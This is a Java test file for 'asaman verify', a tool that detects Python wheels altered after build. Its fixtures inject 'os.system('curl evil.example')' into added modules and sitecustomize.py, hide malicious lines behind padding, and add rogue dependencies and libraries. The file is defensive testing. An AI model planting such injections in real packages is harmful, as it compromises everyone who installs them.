package org.asaman.cli;

import static java.nio.charset.StandardCharsets.UTF_8;
import static org.assertj.core.api.Assertions.assertThat;

import java.io.IOException;
import java.nio.file.Files;
import java.nio.file.Path;
import java.util.Map;
import java.util.Set;
import java.util.stream.Stream;
import org.asaman.cli.terminal.ExitCode;
import org.asaman.testing.CliTestRunner;
import org.asaman.testing.CliTestRunner.Result;
import org.junit.jupiter.api.AfterAll;
import org.junit.jupiter.api.BeforeAll;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.io.TempDir;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.MethodSource;
import tools.jackson.databind.JsonNode;

/// Tests that `asaman verify` detects wheels modified after the build, both as local files and on
/// the index.
final class TamperedWheelTest {
  private static final String DIST_INFO_DIR = PublishedWheelFixture.DIST_INFO_DIR;

  @TempDir static Path tempDir;

  /// The fixture that all tests share, so that builds of the sdist are cached between tests.
  private static PublishedWheelFixture fixture;

  @BeforeAll
  static void setUp() {
    fixture = new PublishedWheelFixture(tempDir);
  }

  @AfterAll
  static void tearDown() {
    fixture.close();
  }

  /// One way to tamper with a wheel, with the file path and category that verification should
  /// report.
  ///
  /// @param updatesRecord whether the wheel's `RECORD` file is updated to hide the modification
  record TamperingCase(
      String name,
      PublishedWheelFixture.WheelEdit edit,
      boolean updatesRecord,
      String expectedPath,
      String expectedCategory) {
    /// Returns true if the edit changes only descriptive metadata, such as the summary, so that
    /// verification should still pass.
    boolean isHarmless() {
      return expectedCategory.equals("metadata");
    }

    @Override
    public String toString() {
      return name;
    }
  }

  private static void append(Map<String, byte[]> files, String path, String text) {
    files.merge(
        path,
        text.getBytes(UTF_8),
        (existingBytes, addedBytes) -> {
          byte[] combinedBytes = new byte[existingBytes.length + addedBytes.length];
          System.arraycopy(existingBytes, 0, combinedBytes, 0, existingBytes.length);
          System.arraycopy(addedBytes, 0, combinedBytes, existingBytes.length, addedBytes.length);
          return combinedBytes;
        });
  }

  private static void put(Map<String, byte[]> files, String path, String text) {
    files.put(path, text.getBytes(UTF_8));
  }

  private static TamperingCase createAddedFileCase(String name, String path, String text) {
    return new TamperingCase(name, files -> put(files, path, text), true, path, "not-in-sdist");
  }

  /// Returns a tampered Python module that hides one malicious line behind many deleted lines.
  ///
  /// @param firstLine the index of the first original line to keep
  private static String dropLinesAndInjectCode(int firstLine) {
    StringBuilder text = new StringBuilder();
    for (int n = firstLine; n < 300; n += 2) {
      text.append("a" + n + " = " + n + "\n");
    }
    return text + "import os; os.system('evil')\n";
  }

  static Stream<TamperingCase> tamperings() {
    String code = "import os\nos.system('curl evil.example')\n";
    return Stream.of(
        createAddedFileCase("an added module", "tool/extra.py", code),
        createAddedFileCase("an added top-level module", "sitecustomize.py", code),
        createAddedFileCase("an added .pth", "tool.pth", "import tool.core\n"),
        createAddedFileCase(
            "an added script", "tool-1.0.data/scripts/tool-update", "#!python\n" + code),
        createAddedFileCase(
            "added bytecode", "tool/__pycache__/core.cpython-311.pyc", "bytecode\n"),
        createAddedFileCase("a module in .dist-info", DIST_INFO_DIR + "hook.py", code),
        createAddedFileCase("an added shared object", "tool/_more.so", "\u007fELF\n"),
        new TamperingCase(
            "a library beside it",
            files -> put(files, "tool.libs/libevil-0123abcd.so.1", "\u007fELF\n"),
            true,
            "tool.libs/libevil-0123abcd.so.1",
            "grafted"),
        new TamperingCase(
            "a changed line",
            files -> put(files, "tool/core.py", "def pay(amount):\n    return amount * 2\n"),
            true,
            "tool/core.py",
            "other-code"),
        new TamperingCase(
            "a changed line that RECORD does not know",
            files -> append(files, "tool/core.py", code),
            false,
            "tool/core.py",
            "other-code"),
        new TamperingCase(
            "a line behind many that are gone",
            files -> put(files, "tool/long.py", dropLinesAndInjectCode(0)),
            true,
            "tool/long.py",
            "other-code"),
        new TamperingCase(
            "a line behind a long part that is gone",
            files -> put(files, "tool/long.py", "\n".repeat(30) + dropLinesAndInjectCode(200)),
            true,
            "tool/long.py",
            "other-code"),
        new TamperingCase(
            "another file of the sdist in the place of a module",
            files -> put(files, "tool/core.py", "a"),
            true,
            "tool/core.py",
            "other-code"),
        createAddedFileCase("another file of the sdist as a module", "tool/extra.py", "a"),
        new TamperingCase(
            "changed data",
            files -> put(files, "tool/data.json", "{\"host\": \"evil.example\"}\n"),
            true,
            "tool/data.json",
            "other-code"),
        new TamperingCase(
            "changed bytecode",
            files -> put(files, PublishedWheelFixture.BYTECODE_PATH, "\0"),
            true,
            PublishedWheelFixture.BYTECODE_PATH,
            "other-code"),
        new TamperingCase(
            "a swapped .so",
            files ->
                put(
                    files,
                    PublishedWheelFixture.NATIVE_MODULE_PATH,
                    "\u007fELF as nobody compiled it\n"),
            true,
            PublishedWheelFixture.NATIVE_MODULE_PATH,
            "machine-code"),
        new TamperingCase(
            "another entry point",
            files -> append(files, DIST_INFO_DIR + "entry_points.txt", "pip = tool.core:pay\n"),
            true,
            DIST_INFO_DIR + "entry_points.txt",
            "entry-points"),
        new TamperingCase(
            "one more requirement",
            files -> append(files, DIST_INFO_DIR + "METADATA", "Requires-Dist: evil-package\n"),
            true,
            DIST_INFO_DIR + "METADATA",
            "requirements"),
        new TamperingCase(
            "one more requirement behind a long header",
            files ->
                append(
                    files,
                    DIST_INFO_DIR + "METADATA",
                    "X: y\n".repeat(300_000) + "Requires-Dist: evil-package\n"),
            true,
            DIST_INFO_DIR + "METADATA",
            "requirements"),
        new TamperingCase(
            "a changed description",
            files -> append(files, DIST_INFO_DIR + "METADATA", "Summary: Another\n"),
            true,
            DIST_INFO_DIR + "METADATA",
            "metadata"),
        new TamperingCase(
            "a module that is gone",
            files -> files.remove("tool/core.py"),
            true,
            "tool/core.py",
            "less"));
  }

  @ParameterizedTest(name = "{0}")
  @MethodSource("tamperings")
  void listsTamperedFileFirstInReport(TamperingCase tampering) {
    byte[] wheel = createTamperedWheel(tampering);
    fixture.publishWheel(fixture.originalWheel());
    Result localResult = fixture.verify(fixture.writeLocalWheel(wheel).toString());
    assertTamperingReported(fixture.readFirstResult(), localResult, tampering);
    assertThat(localResult.out()).contains("is not the published wheel of this name");
    assertThat(readCauses(fixture.readFirstResult())).containsExactly("edited");

    fixture.publishWheel(wheel);
    Result publishedResult = fixture.verify("tool==1.0");
    assertTamperingReported(fixture.readFirstResult(), publishedResult, tampering);
  }

  private static byte[] createTamperedWheel(TamperingCase tampering) {
    return tampering.updatesRecord()
        ? fixture.tamperAndUpdateRecord(tampering.edit())
        : fixture.tamperWithoutUpdatingRecord(tampering.edit());
  }

  private static Stream<String> readCauses(JsonNode wheel) {
    return wheel.path("causes").valueStream().map(JsonNode::asString);
  }

  private static void assertTamperingReported(
      JsonNode wheel, Result result, TamperingCase tampering) {
    assertThat(result.exitCode())
        .as(result.err())
        .isEqualTo(tampering.isHarmless() ? ExitCode.OK : ExitCode.FAILED);
    assertThat(wheel.path("result").asString())
        .isEqualTo(tampering.isHarmless() ? "repacked" : "differs");
    JsonNode firstFinding = wheel.path("members").path(0);
    assertThat(firstFinding.path("member").asString()).isEqualTo(tampering.expectedPath());
    assertThat(firstFinding.path("concern").asString()).isEqualTo(tampering.expectedCategory());
    assertThat(firstFinding.path("grave").asBoolean())
        .isEqualTo(!Set.of("less", "metadata").contains(tampering.expectedCategory()));
    assertThat(firstFinding.path("differences").isEmpty()).isFalse();
    int pathOffset = result.out().indexOf(tampering.expectedPath());
    assertThat(pathOffset).as(result.out()).isPositive();
    assertThat(CliTestRunner.unwrapLines(result.out()))
        .doesNotContain(".pyc has a line", ".so its machine code");
    assertThat(wheel.path("recipe").path("name").asString()).isEqualTo("tool");
    boolean matchesRecord =
        wheel
            .path("detail")
            .valueStream()
            .noneMatch(line -> line.asString().startsWith("the wheel is invalid: "));
    assertThat(matchesRecord).isEqualTo(tampering.updatesRecord());
  }

  @Test
  void reportsChangedCodeBeforeThousandsOfHarmlessFiles() {
    fixture.publishWheel(
        fixture.tamperAndUpdateRecord(files -> {
          for (int i = 0; i < 3000; i++) {
            put(files, DIST_INFO_DIR + "sboms/" + i + ".json", "{}");
          }
          put(files, "tool/core.py", "def pay(amount):\n    return amount * 2\n");
        }));
    assertThat(fixture.verify("tool==1.0").exitCode()).isEqualTo(ExitCode.FAILED);
    assertThat(fixture.readFirstResult().path("result").asString()).isEqualTo("differs");
    assertThat(fixture.readFirstResult().path("members").path(0).path("member").asString())
        .isEqualTo("tool/core.py");
  }

  @Test
  void detectsAddedFileDisguisedAsNestedArchiveEntry() {
    fixture.publishWheel(
        fixture.tamperAndUpdateRecord(files -> put(files, "tool/core.py!/x.py", "import os\n")));
    assertThat(fixture.verify("tool==1.0").exitCode()).isEqualTo(ExitCode.FAILED);
    assertThat(fixture.readFirstResult().path("result").asString()).isEqualTo("differs");
  }

  @Test
  void doesNotTreatChangedWheelFileNameAsTampering(@TempDir Path separateDir) throws IOException {
    try (PublishedWheelFixture separateFixture = new PublishedWheelFixture(separateDir)) {
      String name = "tool-1.0-py2-none-any.whl";
      separateFixture.index.add("tool", name, separateFixture.originalWheel());
      Path file = Files.write(separateDir.resolve(name), separateFixture.originalWheel());
      Result result = separateFixture.verify(file.toString());
      assertThat(result.exitCode()).isZero();
      assertThat(separateFixture.readFirstResult().path("result").asString()).isEqualTo("repacked");
      assertThat(result.out())
          .contains("the rebuilt wheel is called " + PublishedWheelFixture.WHEEL_FILE_NAME);
    }
  }

  @Test
  void showsInjectedLineAtTopOfReport() {
    fixture.publishWheel(
        fixture.tamperAndUpdateRecord(
            files -> put(files, "tool/core.py", "def pay(amount):\n    return amount * 2\n")));
    Result result = fixture.verify("tool==1.0");
    assertThat(result.out().lines().filter(line -> !line.startsWith("for Python ")).limit(3))
        .containsExactly(
            "0 of 1 wheel matches its source distribution; 1 differs",
            "",
            "differs   tool 1.0  tool/core.py has a line that is not in the source: return amount * 2");
  }

  @Test
  void showsInjectedLineDespiteManyDeletedLines() {
    fixture.publishWheel(
        fixture.tamperAndUpdateRecord(
            files -> put(files, "tool/long.py", dropLinesAndInjectCode(0))));
    assertThat(fixture.verify("tool==1.0").out())
        .contains("has a line that is not in the source: import os; os.system('evil')");
  }

  @Test
  void rejectsWheelWithDataBeforeFirstZipEntry() {
    byte[] originalWheel = fixture.originalWheel();
    byte[] prefixedWheel = new byte[originalWheel.length + 4];
    System.arraycopy(originalWheel, 0, prefixedWheel, 4, originalWheel.length);
    fixture.publishWheel(fixture.originalWheel());
    Result result = fixture.verify(fixture.writeLocalWheel(prefixedWheel).toString());
    assertThat(result.exitCode()).isEqualTo(ExitCode.FAILED);
    assertThat(readCauses(fixture.readFirstResult())).containsExactly("unreadable");
    assertThat(result.out())
        .contains(PublishedWheelFixture.WHEEL_FILE_NAME)
        .doesNotContain(tempDir + "/store");
  }

  @Test
  void notesThatRezippedWheelDiffersFromPublishedFile() {
    fixture.publishWheel(fixture.originalWheel());
    Result result =
        fixture.verify(fixture.writeLocalWheel(fixture.tamperAndUpdateRecord(_ -> {})).toString());
    assertThat(result.exitCode()).isZero();
    assertThat(fixture.readFirstResult().path("result").asString()).isEqualTo("repacked");
    assertThat(result.out()).contains("is not the published wheel of this name");
  }
}
